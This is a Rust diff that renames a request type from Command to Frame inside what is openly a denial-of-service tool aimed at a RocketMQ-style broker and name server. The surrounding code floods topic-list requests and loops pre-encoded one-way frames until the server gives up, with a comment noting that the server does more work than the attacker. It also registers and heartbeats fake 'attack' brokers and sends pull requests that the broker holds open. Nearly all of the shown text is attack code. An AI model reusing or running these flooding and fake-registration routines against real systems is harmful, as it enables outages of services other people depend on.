@@ -7,7 +7,7 @@ use bytes::{BufMut, BytesMut};
 use proto::body::{DataVersion, RegisterBrokerBody, TopicConfig, TopicConfigSerializeWrapper};
 use proto::code::request;
 use proto::header::{CreateTopicRequest, RegisterBrokerRequest, pull_sys_flag};
-use proto::remoting::{Command, MAX_FRAME};
+use proto::remoting::{Frame, MAX_FRAME};
 use std::net::Ipv4Addr;
 use std::sync::LazyLock;
 use std::thread::JoinHandle;
@@ -201,7 +201,7 @@ impl Kind {
             }
             Kind::TopicLists => {
                 let mut stream = connect(&target.namesrv).await?;
-                let list = || Command::request(request::GET_ALL_TOPIC_LIST_FROM_NAMESERVER);
+                let list = || Frame::request(request::GET_ALL_TOPIC_LIST_FROM_NAMESERVER);
                 stream.write_all(&frames((0..9_000).map(|_| list()))).await
             }
             Kind::Registrations => {
@@ -263,7 +263,7 @@ impl Target {
     }
 
     async fn send(&self, queue: usize, bytes: usize) -> std::io::Result<()> {
-        let send = Command::request(request::SEND_MESSAGE)
+        let send = Frame::request(request::SEND_MESSAGE)
             .with_ext("producerGroup", "attack")
             .with_ext("topic", TOPIC)
             .with_ext("defaultTopic", "TBW102")
@@ -308,15 +308,15 @@ async fn stay(stream: &TcpStream) -> std::io::Result<()> {
 
 /// Sends one-way requests until the server closes the connection. They are encoded once, so that the server has more
 /// work than the attacker.
-async fn repeat(stream: &mut TcpStream, request: impl Fn(usize) -> Command) -> std::io::Result<()> {
+async fn repeat(stream: &mut TcpStream, request: impl Fn(usize) -> Frame) -> std::io::Result<()> {
     let many = frames((0..500).map(|it| request(it).one_way()));
     loop {
         stream.write_all(&many).await?;
     }
 }
 
-fn create_topic(topic: &str, queues: usize) -> Command {
-    Command::request(request::UPDATE_AND_CREATE_TOPIC).with_header(&CreateTopicRequest {
+fn create_topic(topic: &str, queues: usize) -> Frame {
+    Frame::request(request::UPDATE_AND_CREATE_TOPIC).with_header(&CreateTopicRequest {
         topic: topic.into(),
         read_queue_nums: queues as i32,
         write_queue_nums: queues as i32,
@@ -325,29 +325,29 @@ fn create_topic(topic: &str, queues: usize) -> Command {
     })
 }
 
-fn max_offset() -> Command {
-    Command::request(request::GET_MAX_OFFSET).with_ext("topic", TOPIC).with_ext("queueId", 0)
+fn max_offset() -> Frame {
+    Frame::request(request::GET_MAX_OFFSET).with_ext("topic", TOPIC).with_ext("queueId", 0)
 }
 
-fn heartbeat(broker: usize) -> Command {
-    Command::request(request::BROKER_HEARTBEAT)
+fn heartbeat(broker: usize) -> Frame {
+    Frame::request(request::BROKER_HEARTBEAT)
         .with_ext("clusterName", "attack")
         .with_ext("brokerName", format!("attack-{broker}"))
         .with_ext("brokerAddr", "192.0.2.1:10911")
         .with_ext("brokerId", 1)
 }
 
-fn frames(commands: impl IntoIterator<Item = Command>) -> BytesMut {
+fn frames(commands: impl IntoIterator<Item = Frame>) -> BytesMut {
     let mut out = BytesMut::new();
     for (opaque, command) in commands.into_iter().enumerate() {
-        Command { opaque: opaque as i32, ..command }.encode(&mut out);
+        Frame { opaque: opaque as i32, ..command }.encode(&mut out);
     }
     out
 }
 
 /// Returns a pull from the beginning of a queue. If the queue is empty, the broker holds it.
-fn pull(group: &str, queue: usize) -> Command {
-    Command::request(request::PULL_MESSAGE)
+fn pull(group: &str, queue: usize) -> Frame {
+    Frame::request(request::PULL_MESSAGE)
         .with_ext("consumerGroup", group)
         .with_ext("topic", TOPIC)
         .with_ext("queueId", queue)
@@ -379,7 +379,7 @@ fn frame_of(header: &str) -> BytesMut {
     out
 }
 
-fn registration(version: i64) -> Command {
+fn registration(version: i64) -> Frame {
     let topic = |n: usize| {
         let name = format!("attack-topic-{n}");
         (name.clone(), TopicConfig { topic_name: name, ..TopicConfig::default() })
@@ -396,5 +396,5 @@ fn registration(version: i64) -> Command {
         broker_addr: "127.0.0.1:9".into(),
         ..Default::default()
     };
-    Command::request(request::REGISTER_BROKER).with_header(&header).with_body(proto::json::to_vec(&body))
+    Frame::request(request::REGISTER_BROKER).with_header(&header).with_body(proto::json::to_vec(&body))
 }
